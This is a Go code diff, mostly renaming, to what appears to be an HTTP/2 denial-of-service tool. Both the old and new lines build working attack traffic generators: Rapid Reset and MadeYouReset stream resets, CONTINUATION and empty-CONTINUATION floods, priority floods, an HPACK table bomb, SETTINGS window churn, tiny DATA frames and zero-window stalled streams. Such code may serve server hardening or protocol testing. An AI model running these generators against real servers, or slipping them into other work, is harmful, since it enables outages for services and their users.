@@ -10,13 +10,13 @@ import (
 	"golang.org/x/net/http2/hpack"
 )
 
-// sendSize is the approximate size of each write.
-const sendSize = 16 << 10
+// writeBatchBytes is the approximate size of each write.
+const writeBatchBytes = 16 << 10
 
-// h2 sends the HTTP/2 preface and then repeatedly sends the generator's output.
-func h2(begin func() (next func() []byte)) func(*attacker) (func(context.Context), error) {
-	preface := append([]byte(http2.ClientPreface), frame(nil, 4, 0, 0, "")...)
-	return repeat("h2", true, func() func() []byte {
+// h2Attack sends the HTTP/2 preface and then repeatedly sends the generator's output.
+func h2Attack(begin func() (next func() []byte)) func(*attacker) (func(context.Context), error) {
+	preface := append([]byte(http2.ClientPreface), appendH2Frame(nil, 4, 0, 0, "")...)
+	return repeatOverTLS("h2", true, func() func() []byte {
 		next, first := begin(), true
 		return func() []byte {
 			if first {
@@ -28,15 +28,15 @@ func h2(begin func() (next func() []byte)) func(*attacker) (func(context.Context
 	})
 }
 
-// frame appends a frame.
-func frame(b []byte, kind, flags byte, stream uint32, payload string) []byte {
+// appendH2Frame appends an HTTP/2 frame to b.
+func appendH2Frame(b []byte, kind, flags byte, stream uint32, payload string) []byte {
 	b = append(b, byte(len(payload)>>16), byte(len(payload)>>8), byte(len(payload)), kind, flags)
 	return append(binary.BigEndian.AppendUint32(b, stream), payload...)
 }
 
 const (
-	endStream  = 1
-	endHeaders = 4
+	flagEndStream  = 1
+	flagEndHeaders = 4
 )
 
 // headerBlock encodes request headers without using the dynamic HPACK table.
@@ -50,13 +50,13 @@ func headerBlock(method string, more ...hpack.HeaderField) string {
 	return b.String()
 }
 
-// requests returns a generator that calls appendOne for each new stream ID.
-func requests(appendOne func(b []byte, stream uint32) []byte) func() func() []byte {
+// perStreamGenerator returns a generator that calls appendOne for each new stream ID.
+func perStreamGenerator(appendOne func(b []byte, stream uint32) []byte) func() func() []byte {
 	return func() func() []byte {
 		var stream uint32 = 1
-		b := make([]byte, 0, 2*sendSize)
+		b := make([]byte, 0, 2*writeBatchBytes)
 		return func() []byte {
-			for b = b[:0]; len(b) < sendSize; stream += 2 {
+			for b = b[:0]; len(b) < writeBatchBytes; stream += 2 {
 				b = appendOne(b, stream)
 			}
 			return b
@@ -64,15 +64,15 @@ func requests(appendOne func(b []byte, stream uint32) []byte) func() func() []by
 	}
 }
 
-var get, post = headerBlock("GET"), headerBlock("POST")
+var getHeaderBlock, postHeaderBlock = headerBlock("GET"), headerBlock("POST")
 
-var rapidResets = requests(func(b []byte, stream uint32) []byte {
-	return frame(frame(b, 1, endStream|endHeaders, stream, get), 3, 0, stream, "\x00\x00\x00\x08")
+var rapidResets = perStreamGenerator(func(b []byte, stream uint32) []byte {
+	return appendH2Frame(appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, getHeaderBlock), 3, 0, stream, "\x00\x00\x00\x08")
 })
 
 // madeYouReset sends a window increment of zero, which makes the server reset the stream.
-var madeYouReset = requests(func(b []byte, stream uint32) []byte {
-	return frame(frame(b, 1, endStream|endHeaders, stream, get), 8, 0, stream, "\x00\x00\x00\x00")
+var madeYouReset = perStreamGenerator(func(b []byte, stream uint32) []byte {
+	return appendH2Frame(appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, getHeaderBlock), 8, 0, stream, "\x00\x00\x00\x00")
 })
 
 // largeHeaders generates requests with n additional short headers.
@@ -82,10 +82,12 @@ func largeHeaders(n int) func() func() []byte {
 		more = append(more, hpack.HeaderField{Name: "a", Value: "b"})
 	}
 	large := headerBlock("GET", more...)
-	return requests(func(b []byte, stream uint32) []byte { return frame(b, 1, endStream|endHeaders, stream, large) })
+	return perStreamGenerator(func(b []byte, stream uint32) []byte {
+		return appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, large)
+	})
 }
 
-var manyFields, tooManyFields = largeHeaders(120), largeHeaders(400)
+var manyHeaders, tooManyHeaders = largeHeaders(120), largeHeaders(400)
 
 // repeatAfterPrefix returns a generator that sends a prefix once and then repeats the same bytes.
 func repeatAfterPrefix(begin, then []byte) func() func() []byte {
@@ -101,31 +103,31 @@ func repeatAfterPrefix(begin, then []byte) func() func() []byte {
 	}
 }
 
-// repeatFrame sends one frame again and again.
+// repeatFrame returns a generator that sends the same HTTP/2 frame repeatedly.
 func repeatFrame(kind, flags byte, stream uint32, payload string) func() func() []byte {
 	var b []byte
-	for len(b) < sendSize {
-		b = frame(b, kind, flags, stream, payload)
+	for len(b) < writeBatchBytes {
+		b = appendH2Frame(b, kind, flags, stream, payload)
 	}
 	return repeatAfterPrefix(nil, b)
 }
 
 var (
-	continuation = func() func() func() []byte {
+	continuationFlood = func() func() func() []byte {
 		fields := strings.Repeat("\x00\x01a\x01b", 3000)
-		return repeatAfterPrefix(frame(nil, 1, endStream, 1, get), frame(nil, 9, 0, 1, fields))
+		return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndStream, 1, getHeaderBlock), appendH2Frame(nil, 9, 0, 1, fields))
 	}()
-	emptyContinuation = func() func() func() []byte {
+	emptyContinuationFlood = func() func() func() []byte {
 		var b []byte
-		for len(b) < sendSize {
-			b = frame(b, 9, 0, 1, "")
+		for len(b) < writeBatchBytes {
+			b = appendH2Frame(b, 9, 0, 1, "")
 		}
-		return repeatAfterPrefix(frame(nil, 1, endStream, 1, get), b)
+		return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndStream, 1, getHeaderBlock), b)
 	}()
-	priorities = func() func() func() []byte {
+	priorityFlood = func() func() func() []byte {
 		var b []byte
-		for stream := uint32(3); len(b) < sendSize; stream += 2 {
-			b = frame(b, 2, 0, stream, "\x00\x00\x00\x01\x10")
+		for stream := uint32(3); len(b) < writeBatchBytes; stream += 2 {
+			b = appendH2Frame(b, 2, 0, stream, "\x00\x00\x00\x01\x10")
 		}
 		return repeatAfterPrefix(nil, b)
 	}()
@@ -135,26 +137,26 @@ var (
 func hpackBomb() func() []byte {
 	var stream uint32 = 1
 	value := strings.Repeat("v", 3900)
-	add := get + "\x40\x01a" + "\x7f\xbd\x1d" + value // a literal with indexing; 127 + 3773 bytes
-	names := get + strings.Repeat("\xbe", sendSize-len(get))
-	b := frame(nil, 1, endStream|endHeaders, stream, add)
+	add := getHeaderBlock + "\x40\x01a" + "\x7f\xbd\x1d" + value // a literal with indexing; 127 + 3773 bytes
+	names := getHeaderBlock + strings.Repeat("\xbe", writeBatchBytes-len(getHeaderBlock))
+	b := appendH2Frame(nil, 1, flagEndStream|flagEndHeaders, stream, add)
 	return func() []byte {
 		out := b
 		stream += 2
-		b = frame(b[len(b):], 1, endStream|endHeaders, stream, names)
+		b = appendH2Frame(b[len(b):], 1, flagEndStream|flagEndHeaders, stream, names)
 		return out
 	}
 }
 
-// windowSettings opens streams and repeatedly changes their flow-control windows.
-func windowSettings() func() []byte {
+// windowSettingsFlood opens streams and repeatedly changes their flow-control windows.
+func windowSettingsFlood() func() []byte {
 	var begin, b []byte
 	for i := range uint32(100) {
-		begin = frame(begin, 1, endHeaders, 1+2*i, post)
+		begin = appendH2Frame(begin, 1, flagEndHeaders, 1+2*i, postHeaderBlock)
 	}
-	for len(b) < sendSize {
-		b = frame(b, 4, 0, 0, "\x00\x04\x00\x00\x00\x01")
-		b = frame(b, 4, 0, 0, "\x00\x04\x00\x00\xff\xff")
+	for len(b) < writeBatchBytes {
+		b = appendH2Frame(b, 4, 0, 0, "\x00\x04\x00\x00\x00\x01")
+		b = appendH2Frame(b, 4, 0, 0, "\x00\x04\x00\x00\xff\xff")
 	}
 	return repeatAfterPrefix(begin, b)()
 }
@@ -162,19 +164,19 @@ func windowSettings() func() []byte {
 // dataFrames sends a body in empty or tiny frames.
 func dataFrames(payload string) func() func() []byte {
 	var b []byte
-	for len(b) < sendSize {
-		b = frame(b, 0, 0, 1, payload)
+	for len(b) < writeBatchBytes {
+		b = appendH2Frame(b, 0, 0, 1, payload)
 	}
-	return repeatAfterPrefix(frame(nil, 1, endHeaders, 1, post), b)
+	return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndHeaders, 1, postHeaderBlock), b)
 }
 
 // unreadStreams sends requests with a zero flow-control window, which blocks the responses, and then keeps the
 // connection busy.
 func unreadStreams() func() []byte {
-	begin := frame(nil, 4, 0, 0, "\x00\x04\x00\x00\x00\x00")
+	begin := appendH2Frame(nil, 4, 0, 0, "\x00\x04\x00\x00\x00\x00")
 	b := begin
 	for i := range uint32(1000) {
-		b = frame(b, 1, endStream|endHeaders, 1+2*i, get)
+		b = appendH2Frame(b, 1, flagEndStream|flagEndHeaders, 1+2*i, getHeaderBlock)
 	}
-	return repeatAfterPrefix(b, frame(nil, 6, 0, 0, "12345678"))()
+	return repeatAfterPrefix(b, appendH2Frame(nil, 6, 0, 0, "12345678"))()
 }
